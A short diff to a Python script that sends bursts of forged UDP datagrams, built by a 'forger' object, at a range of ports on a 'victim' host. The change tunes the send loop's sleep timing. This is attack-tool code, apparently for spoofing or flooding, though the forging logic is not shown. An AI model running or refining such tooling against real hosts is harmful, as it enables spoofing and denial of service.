@@ -121,7 +121,7 @@ def main():
     out = socket.socket(socket.AF_INET, socket.SOCK_DGRAM)
     sent = 0
     for _ in range(options.bursts):
-        for _ in range(options.burst):
+        for n in range(options.burst):
             datagram = forger.any(options.victim)
             for port in range(base + 10, base + 18):
                 try:
@@ -129,7 +129,8 @@ def main():
                     sent += 1
                 except ConnectionRefusedError:
                     pass  # nobody at that port
-            time.sleep(0.0002)
+            if n % 10 == 0:  # on a busy machine, each sleep lasts a time slice
+                time.sleep(0.003)
         time.sleep(options.pause)
     print(json.dumps({"sent": sent}))
 
